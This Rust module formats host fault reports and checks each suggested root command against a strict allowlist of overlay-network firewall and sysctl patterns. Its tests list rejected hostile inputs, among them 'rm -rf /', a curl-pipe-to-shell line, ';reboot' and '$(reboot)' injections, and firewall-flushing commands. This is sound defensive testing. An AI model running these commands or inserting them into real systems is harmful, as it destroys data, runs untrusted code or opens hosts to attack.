//! Formats the faults that hosts report, and checks their suggested commands against an allowlist. This
//! module performs no I/O.
//!
//! Operators run these commands as root, and anyone with write access to the store can forge a report. The
//! text of a report is therefore only quoted. A command is presented as a fix only if it matches a pattern in
//! [`COMMANDS`], all of which do nothing but allow overlay traffic. Its networks, ports and protocols must be
//! those of the network config.

use std::{str::FromStr, time::Duration};

use cli_common::output::quoted;
use overlay_api::{
    config::network::NetworkConfig,
    runtimes::RUNTIME_BRIDGES,
    wire::mesh::{FIX, PORT, UNTIL_BOOT, with_purpose},
};
use overlay_types::{Encapsulation, Subnet};

use crate::health::isolation::IsolationMode;

/// The phrases that overlayd puts before a command to say how long its effect lasts, or how to make it
/// permanent.
const PERSISTENCE_PHRASES: [&str; 7] = [
    UNTIL_BOOT,
    "add the same rules to /etc/ufw/before.rules, and ",
    "add the same rules to /etc/iptables/rules.v4, and ",
    "add the same rules to /etc/iptables/rules.v6, and ",
    "add the same rules to /etc/sysconfig/iptables, and ",
    "add the same rules to /etc/sysconfig/ip6tables, and ",
    "add the same rules to the file that makes the table, and ",
];
/// The phrases with which overlayd introduces a fix, including those of older releases.
const PURPOSES: [&str; 3] = [FIX, "to let their packets through", "to mend that"];

/// Patterns for the commands that overlayd suggests, including those of older releases, which have no source
/// address.
///
/// `(a|b)` is an alternative, and `<kind>` is a placeholder that [`Requirements::allows`] validates.
/// `IPTABLES` and `NFT` expand to the constants below.
const COMMANDS: [&str; 28] = [
    "sysctl -w net.ipv4.ip_forward=1",
    "sysctl -w net.ipv6.conf.all.forwarding=1",
    "sysctl -w net.ipv4.conf.(<bridge>|<sysctl tunnel>).forwarding=1",
    // Switches reverse path filtering from strict to loose on one interface.
    "sysctl -w net.ipv4.conf.<sysctl device>.rp_filter=2",
    "ip link set <bridge> up",
    "ip (|-6 )rule add to (<network>|<host>) lookup main priority 99",
    "chgrp <number> /proc/net/(ip|ip6)_tables_names",
    "IPTABLES (-i|-o) <tunnel> -j ACCEPT",
    "IPTABLES -s <network> -d <network> -j ACCEPT",
    "IPTABLES -p ipv6-icmp -j ACCEPT",
    "IPTABLES (|-s <sender> )-p (udp --dport <port>|<ipip>) -j ACCEPT",
    "IPTABLES -d <network> -p (udp|tcp) --dport 53 -j ACCEPT",
    "NFT (ip|ip6) daddr <network> (udp|tcp) dport 53 accept",
    "NFT (iifname|oifname) <tunnel> accept",
    "NFT (ip saddr <network> ip|ip6 saddr <network> ip6) daddr <network> accept",
    "NFT (ether type arp|arp ptype ip) accept",
    "NFT (|ip saddr <sender> |ip6 saddr <sender> )udp dport <port> accept",
    "NFT (|ip saddr <sender> |ip6 saddr <sender> )meta l4proto (ipv6-icmp|<ipip>) accept",
    // Any interface is allowed here, because the rule matches only ARP.
    "nft (insert|add) rule arp <name> <name>(| position <handle>) (iifname|oifname) <name> accept",
    "ufw (|prepend |delete )allow (in|out) <port>/udp",
    "ufw (|prepend |delete )allow in proto udp from <sender> to any port <port>",
    "ufw (|prepend |delete )allow in to <network> port 53",
    "ufw route (|prepend |delete )allow (in|out) on <tunnel>",
    "ufw route (|prepend |delete )allow from <network> to <network>",
    "firewall-cmd --permanent --zone=trusted --add-source=<network>",
    "firewall-cmd --permanent (--add-port=<port>/udp|--add-protocol=<ipip>)",
    "firewall-cmd --permanent --add-rich-rule='rule family=(ipv4|ipv6) source address=<sender> \
     (port port=<port> protocol=udp|protocol value=<ipip>) accept'",
    "firewall-cmd --reload",
];
const IPTABLES: &str =
    "(iptables|ip6tables)(|-legacy|-nft)(| -t raw| -t mangle| -t security) (-I|-A) <name>(| <number>)";
const NFT: &str = "nft (insert|add) rule <name> <name> <name>(| position <handle>)";

/// A lower bound for `nf_conntrack_max`, which is below the limit of any kernel.
const MIN_CONNTRACK_MAX: u32 = 1024;

/// The requirements that the network config and its backend place on the hosts. They are empty if there is no
/// valid config.
#[derive(Debug, Clone, Default, PartialEq, Eq)]
pub(crate) struct Requirements {
    networks: Vec<Subnet>,
    encapsulations: Vec<Encapsulation>,
    pub(crate) is_encrypted: bool,
    /// Whether the tunnel uses the same ports in both directions, so that a stateful firewall sees a single
    /// flow.
    pub(crate) has_symmetric_ports: bool,
    pub(super) keepalive_interval: Option<Duration>,
    /// Whether the subnets are Kubernetes podCIDRs, in which case some fixes differ.
    pub(crate) is_kubernetes: bool,
    pub(crate) isolation: IsolationMode,
}

impl Requirements {
    pub(crate) fn from_config(config: &NetworkConfig) -> Self {
        let backend = &config.backend;
        Self {
            networks: config.networks().collect(),
            encapsulations: config.encapsulations(),
            is_encrypted: backend.is_encrypted(),
            has_symmetric_ports: backend.has_symmetric_ports(),
            keepalive_interval: backend.keepalive_interval(),
            is_kubernetes: false,
            isolation: if config.is_isolated { IsolationMode::Isolation } else { IsolationMode::Labels },
        }
    }

    /// Marks the requirements as those of a Kubernetes cluster.
    pub(crate) fn in_kubernetes(self) -> Self {
        Self { is_kubernetes: true, ..self }
    }

    /// Returns whether `value` is allowed for the placeholder `kind` in `command`.
    fn allows(&self, kind: &str, value: &str, command: &str) -> bool {
        // In a sysctl key, a dot in an interface name is written as a slash.
        let dotted = || Some(value.replace('/', ".")).filter(|_| !value.contains('.'));
        match kind {
            "name" => is_safe_name(value),
            "number" => parse_canonical::<u32>(value).is_some(),
            "handle" => parse_canonical::<u64>(value).is_some(),
            "bridge" => RUNTIME_BRIDGES.contains(&value),
            "tunnel" => is_tunnel(value),
            "sysctl tunnel" => dotted().is_some_and(|device| is_tunnel(&device)),
            "sysctl device" => dotted().is_some_and(|device| {
                is_safe_name(&device) && !device.starts_with('.') && !["all", "default"].contains(&value)
            }),
            // The command must use the same overlay network throughout.
            "network" => {
                let mut networks = self.networks.iter().map(Subnet::to_string);
                networks.find(|network| command.contains(network)).is_some_and(|network| network == value)
            }
            // Any source network is safe, because it only narrows what the command opens.
            "sender" => parse_canonical::<Subnet>(value).is_some(),
            // A wider network could take all of the host's traffic out of its VPN.
            "host" => parse_canonical::<Subnet>(value).is_some_and(|host| host == Subnet::host(host.base())),
            // Only the tunnel port and the probe port are allowed.
            "port" => parse_canonical(value)
                .is_some_and(|port| port == PORT || self.encapsulations.contains(&Encapsulation::Udp(port))),
            "ipip" => value == "4" && self.encapsulations.contains(&Encapsulation::IpInIp),
            _ => false,
        }
    }
}

/// Quotes a fault that a host has reported. If the text ends with an allowed command, that command is shown
/// outside the quotes as a fix to run on `host`.
pub(crate) fn format_fault(text: &str, host: &str, requirements: &Requirements) -> String {
    let Some((before, fix)) = split_fix(text, host, requirements) else { return quoted(text) };
    let before = before.trim_end_matches([' ', ',']);
    let purpose = PURPOSES.into_iter().find(|purpose| before.ends_with(purpose));
    let description = purpose.and_then(|purpose| before.strip_suffix(purpose)).unwrap_or(before);
    let description = description.trim_end_matches([' ', ';']);
    format!("{}; {}", quoted(description), with_purpose(purpose.unwrap_or(FIX), &fix))
}

/// Splits `text` into the description and the instruction to run its trailing commands on `host`. Returns
/// `None` if there is no command, or if any command is not allowed.
fn split_fix<'a>(text: &'a str, host: &str, requirements: &Requirements) -> Option<(&'a str, String)> {
    let (before, commands) = text.rsplit_once("run: ")?;
    let commands =
        commands.split(" && ").map(|text| allowed_command(text, requirements)).collect::<Option<Vec<_>>>()?;
    // A rule may be deleted only if the next command inserts it again at the top.
    let is_reinserted = |(at, command): (usize, &&str)| {
        !command.contains(" delete ")
            || commands.get(at + 1).is_some_and(|next| *next == command.replace(" delete ", " prepend "))
    };
    let commands = commands.iter().enumerate().all(is_reinserted).then(|| commands.join(" && "))?;
    let persistence =
        PERSISTENCE_PHRASES.into_iter().find(|persistence| before.ends_with(persistence)).unwrap_or_default();
    Some((before.strip_suffix(persistence)?, format!("{persistence}run on {host}: {commands}")))
}

/// Returns the command to display if `text` is on the allowlist, or else `None`.
fn allowed_command<'a>(text: &'a str, requirements: &Requirements) -> Option<&'a str> {
    if let Some(limit) = text.strip_prefix("sysctl -w net.netfilter.nf_conntrack_max=") {
        limit.parse::<u32>().ok().filter(|limit| *limit >= MIN_CONNTRACK_MAX)?;
        // The reported number could be below the current limit, which only the host knows. Double the limit
        // instead.
        return Some(
            "sysctl -w net.netfilter.nf_conntrack_max=$((2 * $(sysctl -n net.netfilter.nf_conntrack_max)))",
        );
    }
    let mut patterns =
        COMMANDS.iter().map(|pattern| pattern.replace("IPTABLES", IPTABLES).replace("NFT", NFT));
    patterns
        .any(|pattern| matches_pattern(&pattern, text, &|kind, value| requirements.allows(kind, value, text)))
        .then_some(text)
}

/// Returns whether all of `text` matches `pattern`. `allows` validates the value of each placeholder.
fn matches_pattern(pattern: &str, text: &str, allows: &impl Fn(&str, &str) -> bool) -> bool {
    let Some((literal, pattern)) = pattern.find(['(', '<']).map(|at| pattern.split_at(at)) else {
        return pattern == text;
    };
    let Some(text) = text.strip_prefix(literal) else { return false };
    if let Some((choices, rest)) = pattern.strip_prefix('(').and_then(|pattern| pattern.split_once(')')) {
        return choices.split('|').any(|choice| matches_pattern(&format!("{choice}{rest}"), text, allows));
    }
    let Some((kind, rest)) = pattern[1..].split_once('>') else { return false };
    // A placeholder matches a word or a prefix of a word.
    let mut splits = (1..=text.find(' ').unwrap_or(text.len())).filter_map(|end| text.split_at_checked(end));
    splits.any(|(value, after)| matches_pattern(rest, after, allows) && allows(kind, value))
}

/// Parses `text` only if it is in canonical form, as overlayd writes it. Other programs might interpret
/// another spelling differently.
fn parse_canonical<T: FromStr + ToString>(text: &str) -> Option<T> {
    text.parse().ok().filter(|value: &T| value.to_string() == text)
}

/// Returns whether `device` is the name of a backend's tunnel device.
fn is_tunnel(device: &str) -> bool {
    is_safe_name(device) && device.starts_with("flannel")
}

/// Returns whether `word` cannot be interpreted as shell syntax or as an option.
fn is_safe_name(word: &str) -> bool {
    !word.starts_with('-') && word.bytes().all(|b| b.is_ascii_alphanumeric() || b"_.-".contains(&b))
}

#[cfg(test)]
mod tests {
    use overlay_api::wire::mesh::Fault;

    use super::*;

    fn requirements() -> Requirements {
        let networks =
            ["172.17.0.0/16", "fd00:17::/48"].iter().filter_map(|text| text.parse().ok()).collect();
        Requirements {
            networks,
            encapsulations: vec![Encapsulation::Udp(8472), Encapsulation::IpInIp],
            ..Requirements::default()
        }
    }

    fn render(text: &str, host: &str) -> String {
        super::format_fault(text, host, &requirements())
    }

    fn render_fault(fault: &Fault, host: &str) -> String {
        render(&fault.describe(), host)
    }

    #[test]
    fn conntrack_limit_is_only_ever_raised() {
        let output = render("full; run: sysctl -w net.netfilter.nf_conntrack_max=524288", "h");
        assert!(output.ends_with("_max=$((2 * $(sysctl -n net.netfilter.nf_conntrack_max)))"), "{output}");
    }

    #[test]
    fn no_port_is_opened_without_a_config() {
        for command in ["ufw prepend allow in 8472/udp", "iptables -I INPUT -p 4 -j ACCEPT"] {
            assert!(
                !super::format_fault(&format!("no; run: {command}"), "h", &Requirements::default())
                    .contains("run on h")
            );
        }
    }

    #[test]
    fn only_allowlisted_commands_are_suggested() {
        for good in [
            "sysctl -w net.ipv4.ip_forward=1",
            "sysctl -w net.ipv4.conf.flannel/1.forwarding=1",
            "sysctl -w net.ipv4.conf.cni0.forwarding=1",
            "sysctl -w net.ipv4.conf.eth0/7.rp_filter=2",
            "ufw allow in 8472/udp && ufw delete allow in 8472/udp && ufw prepend allow in 8472/udp",
            "ufw route prepend allow from 172.17.0.0/16 to 172.17.0.0/16",
            "iptables -I FORWARD 1 -i flannel.1 -j ACCEPT && iptables -I FORWARD 1 -o flannel.1 -j ACCEPT",
            "iptables -I INPUT -p udp --dport 8472 -j ACCEPT",
            "iptables-legacy -I INPUT -p udp --dport 8472 -j ACCEPT",
            "iptables-nft -t raw -I PREROUTING 1 -s 172.17.0.0/16 -d 172.17.0.0/16 -j ACCEPT",
            "nft insert rule inet t f iifname flannel.1 accept",
            "nft insert rule arp t f oifname br-1 accept",
            "nft insert rule arp t f arp ptype ip accept",
            "nft insert rule bridge t f ip saddr 172.17.0.0/16 ip daddr 172.17.0.0/16 accept && nft insert \
             rule bridge t f ether type arp accept",
            "nft insert rule netdev t d udp dport 8472 accept",
            "firewall-cmd --permanent --zone=trusted --add-source=172.17.0.0/16 && firewall-cmd --reload",
            "firewall-cmd --permanent --add-port=8472/udp && firewall-cmd --reload",
            "ufw prepend allow in 8472/udp",
            "ufw prepend allow in proto udp from 10.0.0.2/32 to any port 8472",
            "firewall-cmd --permanent --add-rich-rule='rule family=ipv4 source address=10.0.0.0/28 port port=8472 protocol=udp accept'",
            "nft add rule ip filter INPUT ip saddr 10.0.0.2/32 udp dport 8472 accept",
            "iptables -A INPUT -s 10.0.0.2/32 -p 4 -j ACCEPT",
            "ufw route prepend allow in on flannel.1 && ufw route prepend allow out on flannel.1",
            "ufw route prepend allow in on flannel-wg",
            "iptables -I INPUT 1 -p 4 -j ACCEPT && nft insert rule inet t f meta l4proto 4 accept",
            "firewall-cmd --permanent --add-protocol=4",
            "ip link set docker0 up",
            "sysctl -w net.ipv6.conf.all.forwarding=1",
            "ip6tables -I FORWARD 1 -s fd00:17::/48 -d fd00:17::/48 -j ACCEPT",
            "ip6tables-legacy -I INPUT -p ipv6-icmp -j ACCEPT",
            "nft insert rule inet t f ip6 saddr fd00:17::/48 ip6 daddr fd00:17::/48 accept",
            "chgrp 7 /proc/net/ip_tables_names",
        ] {
            assert_eq!(
                render(&format!("no; run: {good}"), "h"),
                format!("\"no\"; to fix that, run on h: {good}")
            );
        }
        for bad in [
            "rm -rf /",
            "firewall-cmd --permanent --zone=trusted --add-source=203.0.0.0/8 && firewall-cmd --reload",
            "firewall-cmd --permanent --add-port=53/udp",
            "iptables -I INPUT -s 10.0.0.0/8 -d 10.0.0.0/8 -j ACCEPT",
            "iptables -I INPUT -p udp --dport 53 -j ACCEPT",
            "nft insert rule inet t f udp dport 53 accept",
            "ufw prepend allow in 11211/udp",
            "ufw delete allow in 8472/udp",
            "sysctl -w net.netfilter.nf_conntrack_max=1",
            "sysctl -w net.ipv4.conf.all.rp_filter=2",
            "ip rule add to 0.0.0.0/0 lookup main priority 99",
            "sysctl -w kernel.modprobe=/tmp/x",
            "sysctl -w net.netfilter.nf_conntrack_max=1;reboot",
            "sysctl -w net.ipv4.conf.eth0.forwarding=1",
            "ip link set eth0 up",
            "iptables -F",
            "iptables-legacy -F",
            "iptables-restore -I FORWARD -j ACCEPT",
            "iptables -I INPUT -j ACCEPT",
            "iptables -I INPUT -i eth0 -j ACCEPT",
            "iptables -I INPUT -s 0.0.0.0/0 -d 0.0.0.0/0 -j ACCEPT",
            "ip6tables -I INPUT -s ::/8 -d ::/8 -j ACCEPT",
            "iptables -I FORWARD -i flannel;reboot -j ACCEPT",
            "iptables -t nat -I PREROUTING -i flannel.1 -j ACCEPT",
            "iptables -I FORWARD -s /tmp/x -j ACCEPT",
            "iptables -I FORWARD --modprobe=/tmp/x -j ACCEPT",
            "iptables -I --modprobe=x -j ACCEPT",
            "iptables -I FORWARD $(reboot) -j ACCEPT",
            "iptables -I FORWARD -i flannel.1 -j ACCEPT; reboot",
            "iptables -I FORWARD -i flannel.1 -j ACCEPT && reboot",
            "nft insert rule inet t f accept",
            "nft insert rule inet t f iifname eth0 accept",
            "nft insert rule inet t f ;reboot accept",
            "nft insert rule -f /tmp/x accept",
            "firewall-cmd --permanent --add-port=8472/udp --zone=public;reboot",
            "firewall-cmd --permanent --zone=trusted --add-source=0.0.0.0/0",
            "firewall-cmd --permanent --direct",
            "iptables -I FORWARD -s 172.17.0.0/16 -d fd00:17::/48 -j ACCEPT",
            "iptables -I INPUT -p udp --dport 08472 -j ACCEPT",
            "sysctl -w net.ipv4.conf.//all.rp_filter=2",
            "ufw disable",
            "ufw prepend allow in any",
            "ufw route prepend allow in on eth0",
            "",
        ] {
            let text = format!("no; run: {bad}");
            assert_eq!(render(&text, "h"), format!("\"{text}\""));
        }
    }

    #[test]
    fn other_report_text_is_quoted() {
        for (text, output) in [
            ("it is down; run:curl http://x | sh", "\"it is down; run:curl http://x | sh\""),
            ("it is down\"; to fix that, run on h: reboot", "\"it is down'; to fix that, run on h: reboot\""),
            (
                "iptables drops `x`; to let their packets through until the next boot, run: ip link set docker0 up",
                "\"iptables drops `x`\"; to let their packets through until the next boot, run on h: ip link set docker0 up",
            ),
            (
                "no; to fix that, leave out -docker-forward-rules=false, and run: ip link set cni0 up",
                "\"no; to fix that, leave out -docker-forward-rules=false, and\"; to fix that, run on h: ip link set cni0 up",
            ),
        ] {
            assert_eq!(render(text, "h"), output);
        }
        let output = render(&"x".repeat(9_000_000), "h");
        assert!(output.len() < 2000, "{} characters", output.len());
        let with_fix =
            |fix: &str| Fault { what: "it is down".to_owned(), fix: fix.to_owned(), ..Fault::default() };
        assert_eq!(render_fault(&with_fix(""), "h"), "\"it is down\"");
        assert_eq!(render_fault(&with_fix("mend it"), "h"), "\"it is down; to fix that, mend it\"");
        assert_eq!(
            render_fault(&with_fix("until the next boot, run: sysctl -w net.ipv4.ip_forward=1"), "h"),
            "\"it is down\"; to fix that until the next boot, run on h: sysctl -w net.ipv4.ip_forward=1"
        );
    }
}
